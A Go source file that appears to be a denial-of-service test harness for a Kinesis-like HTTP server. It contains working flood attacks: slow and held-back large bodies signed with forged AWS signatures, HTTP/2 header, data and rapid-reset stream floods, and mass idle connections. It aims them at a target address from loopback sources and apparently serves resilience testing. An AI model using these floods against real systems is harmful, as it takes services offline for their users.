package flood

import (
	"encoding/binary"
	"fmt"
	"io"
	"net"
	"os"
	"strings"
	"sync"
	"sync/atomic"
	"time"
)

type flood struct {
	name      string
	conns     int
	addresses int            // 0 means the address of the good clients, as behind a load balancer
	attack    func(net.Conn) // if nil, the attacker connects once and sends nothing
}

var floods = []flood{
	{"slow bodies", 300, 10, slowBody},
	{"large bodies, unsigned", 3000, 10, largeBodies(false)},
	{"large bodies, known key id", 3000, 10, largeBodies(true)},
	{"large bodies, known key id, clients' address", 3000, 0, largeBodies(true)},
	{"h2 data", 20, 10, streams("", func(id uint32) (out net.Buffers) {
		for range 63 { // the last frame never comes
			out = append(out, frameHead(16<<10, data, 0, id), zeros[:16<<10])
		}
		return out
	})},
	{"h2 headers", 20, 10, streams(strings.Repeat("x", 30<<10), func(uint32) net.Buffers { return nil })},
	{"h2 rapid reset", 20, 10, streams("", func(id uint32) net.Buffers {
		return net.Buffers{frameHead(4, reset, 0, id), zeros[:4]}
	})},
	{"idle connections", 20_000, 20_000, nil},
	{"idle connections that reconnect", 20_000, 20_000, func(net.Conn) {}},
}

var zeros = make([]byte, 1<<20)

// attackers is the number of processes that share a flood, because each has a limit of open files.
const attackers = 2

// connected and sent count an attacker's connections and bytes.
var connected, sent atomic.Int64

// run attacks until standard input closes, and then prints its counts. It prints a line when every
// connection has had its first attempt, and replaces a closed connection after a second.
func (f flood) run(target string, process, conns int) {
	var started sync.WaitGroup
	for i := process; i < conns; i += attackers {
		var dialer net.Dialer
		if f.addresses > 0 {
			n := i % f.addresses
			dialer.LocalAddr = &net.TCPAddr{IP: net.IPv4(127, 1, byte(n>>8), byte(n))}
		}
		started.Add(1)
		tried := sync.OnceFunc(started.Done)
		go func() {
			for ; ; time.Sleep(time.Second) {
				c, err := dialer.Dial("tcp", target)
				tried()
				if err != nil {
					continue
				}
				connected.Add(1)
				_ = c.(*net.TCPConn).SetLinger(0)
				_ = c.(*net.TCPConn).SetWriteBuffer(64 << 10) // the server shares the kernel's memory for sockets
				if f.attack == nil {
					_, _ = io.Copy(io.Discard, c)
					return
				}
				go f.attack(c)
				_, _ = io.Copy(io.Discard, c)
				c.Close()
			}
		}()
	}
	go func() {
		started.Wait()
		fmt.Println("attacking")
	}()
	_, _ = io.Copy(io.Discard, os.Stdin)
	fmt.Println("achieved", connected.Load(), sent.Load())
}

// fields returns the header fields of a put of 1 MiB. A forged signature passes every check that does
// not need the body.
func fields(forged bool) [][2]string {
	all := [][2]string{
		{"content-length", fmt.Sprint(len(zeros))}, {"content-type", "application/x-amz-json-1.1"}, {"x-amz-target", "Kinesis_20131202.PutRecords"},
	}
	if !forged {
		return all
	}
	now := time.Now().UTC().Format("20060102T150405Z")
	signature := fmt.Sprintf("AWS4-HMAC-SHA256 Credential=dev/%s/us-east-1/kinesis/aws4_request, SignedHeaders=host, Signature=%064d", now[:8], 0)
	return append(all, [2]string{"x-amz-date", now}, [2]string{"authorization", signature})
}

func head(forged bool) []byte {
	out := []byte("POST / HTTP/1.1\r\nHost: x\r\n")
	for _, f := range fields(forged) {
		out = fmt.Appendf(out, "%s: %s\r\n", f[0], f[1])
	}
	return append(out, "\r\n"...)
}

func send(c net.Conn, out ...[]byte) bool {
	n, err := (*net.Buffers)(&out).WriteTo(c)
	sent.Add(n)
	return err == nil
}

func slowBody(c net.Conn) {
	for ok := send(c, head(true), zeros[:20<<10]); ok; ok = send(c, zeros[:1<<10]) {
		time.Sleep(time.Second)
	}
}

// largeBodies holds back each body's last byte for a while, so that the bodies pile up.
func largeBodies(forged bool) func(net.Conn) {
	return func(c net.Conn) {
		for send(c, head(forged), zeros[1:]) {
			time.Sleep(2 * time.Second)
			send(c, zeros[:1])
		}
	}
}

// These are HTTP/2's frame types, and one flag.
const data, headers, reset, settings, endHeaders = 0, 1, 3, 4, 4

func frameHead(size int, kind, flags byte, id uint32) []byte {
	return binary.BigEndian.AppendUint32([]byte{byte(size >> 16), byte(size >> 8), byte(size), kind, flags}, id)
}

// streams opens HTTP/2 streams as fast as it can, and sends rest on each.
func streams(padding string, rest func(id uint32) net.Buffers) func(net.Conn) {
	return func(c net.Conn) {
		block := []byte{0x83, 0x84, 0x86} // HPACK for POST, / and http
		for _, f := range append(fields(true), [2]string{"host", "x"}, [2]string{"padding", padding}) {
			block = append(block, 0)
			for _, s := range f {
				if block = append(block, byte(min(len(s), 127))); len(s) >= 127 {
					block = binary.AppendUvarint(block, uint64(len(s)-127))
				}
				block = append(block, s...)
			}
		}
		ok := send(c, []byte("PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"), frameHead(0, settings, 0, 0))
		for id := uint32(1); ok; id += 2 {
			ok = send(c, append(net.Buffers{frameHead(len(block), headers, endHeaders, id), block}, rest(id)...)...)
		}
	}
}
